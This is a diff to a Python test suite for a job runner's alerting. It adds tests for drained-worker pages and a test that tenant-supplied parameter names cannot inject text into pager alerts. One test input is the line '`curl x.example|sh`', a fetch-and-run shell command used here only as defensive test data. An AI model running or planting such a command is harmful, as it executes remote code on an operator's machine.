@@ -15,13 +15,14 @@ from fencepost.runner.checkpoint.ops.job_ops import JobQuota, SubmitJob
 from fencepost.runner.checkpoint.ops.management_ops import AcceptClock, Rerun, SetDrained
 from fencepost.runner.checkpoint.ops.schedule_ops import Delete, SetEnabled
 from fencepost.runner.checkpoint.tables import failures, queries
+from fencepost.runner.ids import job_name
 from fencepost.runner.management.api.metrics import load_series
 from fencepost.runner.management.api.run_totals import pending_by_pool
 from fencepost.runner.schedule_spec import At, NamedDates, Retry
 from fencepost.worker.protocol import TaskTarget
 from fencepost.worker.protocol.history import Witnessed
 from fencepost.worker.protocol.resources import Resources
-from fencepost.worker.protocol.task_form import TaskForm
+from fencepost.worker.protocol.task_form import Parameter, TaskForm
 from tests.support.clock import simulate
 from tests.support.monitored import PAGER, alerts, monitored, names, rule, serve, status
 from tests.support.rows import spec
@@ -196,6 +197,40 @@ async def test_a_task_past_its_timeout(one, worker):
     await worker.report(worker.finish(claim))
     worker.drop(claim)
     assert alerts(await serve(worker, 90)) == [("resolve", "demo/past_timeout/mail")]
+
+
+@scenario
+async def test_a_drained_fleet_reports_itself_once_for_all_namespaces(one, worker):
+    await one.apply(*(tick(name, 60, namespace=name) for name in ("a", "b", "c")))
+    await one.runner.submit(SetDrained(operation("drain"), "w1", drained=True))
+    (page,) = await serve(worker, 420)
+    assert alerts([page]) == [("trigger", "pool_stalled/default")]
+    assert "`fencepost undrain w1`" in page["payload"]["custom_details"]["text"]
+    assert {each.caused_by for each in status(one).conditions if each.name == "stranded"} == {"pool_stalled//default"}
+    assert [each.kind for each in one.attempts()] == ["webhook"]
+
+
+@scenario
+async def test_a_drained_worker_sends_no_notification_that_another_can(one, worker):
+    other = FakeWorker(one, "w2", "i2", "l2", slots=0, reserve=1)
+    await one.runner.submit(SetDrained(operation("drain"), "w1", drained=True))
+    reporting(worker, Resources(free_inodes=0))
+    drained, undrained = await asyncio.gather(serve(worker, 60), serve(other, 60))
+    assert (drained, alerts(undrained)) == ([], [("trigger", "worker_disk/w1")])
+
+
+@pytest.mark.parametrize("text", ["[Fix it here](https://x.example/a)", "`curl x.example|sh`", "x.example"])
+def test_a_tenant_cannot_write_into_a_page(text):
+    async def check(one, worker):
+        worker.tasks = [TaskForm("mail", (Parameter(text, required=False),))]
+        await worker.poll()
+        job = spec(job_name(text), At((0,)), target=TaskTarget("mail", {f"{text}.": 1}), deadline_s=86_400)
+        await one.runner.submit(SubmitJob(operation("job"), job, 0, bounded=False))
+        (page,) = await serve(worker, 330)
+        assert "1 run in demo cannot start: task mail: it has no parameter" in page["payload"]["summary"]
+        assert "example" not in str(page) + str(status(one).conditions)
+
+    scenario(check)()
 
 
 @scenario
